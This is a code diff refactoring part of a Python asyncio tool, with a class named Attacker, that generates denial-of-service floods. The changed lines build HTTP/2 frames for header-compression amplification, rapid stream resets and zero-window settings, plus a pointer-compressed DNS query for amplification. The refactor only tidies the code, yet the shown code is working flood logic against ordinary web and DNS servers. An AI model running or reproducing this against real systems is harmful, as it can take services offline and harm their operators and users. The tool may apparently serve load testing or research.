@@ -38,8 +38,10 @@ END_STREAM = 1
 END_HEADERS = 4
 NO_WINDOW = b"\0\4\0\0\0\0"
 """The setting that allows the server to send no byte of any response's body."""
-STORED_HEADER, REPEATED_HEADER = b"\x40\x01x\x7f\x88\x1d" + b"a" * 3847, b"\xbe"
-"""A header that fits into the table of compressed headers beside the host, and the byte that repeats it."""
+STORED_HEADER = b"\x40\x01x\x7f\x88\x1d" + b"a" * 3847
+"""A header that fits into the table of compressed headers beside the host."""
+REPEATED_HEADER = b"\xbe"
+"""The byte that repeats the stored header."""
 DNS_QUERY = b"\0\7\0\0\0\1\0\0\0\0\0\0" + b"\1a" * 30 + b"\4club\7example\0\0\1\0\1"
 COMPRESSED_DNS_QUERY = DNS_QUERY[:5] + b"\x97" + DNS_QUERY[6:] + b"\xc0\x0c\0\1\0\1" * 150
 
@@ -96,7 +98,9 @@ def encode_http2(flood: Flood, host: str, stream: int) -> bytes:
     method, path = flood.request.encode().split()
     block = (b"\x82" if method == b"GET" else b"\x83") + b"\x87\x04" + bytes((len(path),)) + path
     if stream == 1:
-        block += b"\x41" + bytes((len(host),)) + host.encode() + STORED_HEADER * bool(flood.header_copies)
+        block += b"\x41" + bytes((len(host),)) + host.encode()
+        if flood.header_copies:
+            block += STORED_HEADER
     else:
         block += (b"\xbf" if flood.header_copies else b"\xbe") + REPEATED_HEADER * flood.header_copies
     return make_frame(HEADERS, END_HEADERS | (END_STREAM if method == b"GET" else 0), stream, block)
@@ -165,7 +169,7 @@ class Attacker:
         flood = self._flood
         is_tls = self._target[1] == 443
         async with self._opening:  # Otherwise all handshakes would come before the first request.
-            await self._pace(TCP_HANDSHAKE_BYTES + TLS_HANDSHAKE_BYTES * is_tls)
+            await self._pace(TCP_HANDSHAKE_BYTES + (TLS_HANDSHAKE_BYTES if is_tls else 0))
         self._count_attempt()
         tls = {"ssl": self._context, "server_hostname": self._host} if is_tls else {}
         reader, writer = await asyncio.open_connection(
@@ -190,11 +194,11 @@ class Attacker:
         data = PREFACE + make_frame(SETTINGS, 0, 0, NO_WINDOW) + make_frame(SETTINGS, 1, 0, b"")
         for first in itertools.count(1, 2 * STREAMS):
             streams = range(first, first + 2 * STREAMS, 2)
-            data += b"".join(encode_http2(self._flood, self._host, one) for one in streams)
+            data += b"".join(encode_http2(self._flood, self._host, stream) for stream in streams)
             await self._send(writer, data, STREAMS)
             if not self._flood.is_reset:
                 return
-            data = b"".join(make_frame(RESET, 0, one, b"\0\0\0\x08") for one in streams)
+            data = b"".join(make_frame(RESET, 0, stream, b"\0\0\0\x08") for stream in streams)
 
 
 async def main(kind: str, address: str, port: str, host: str, *sources: str) -> None:
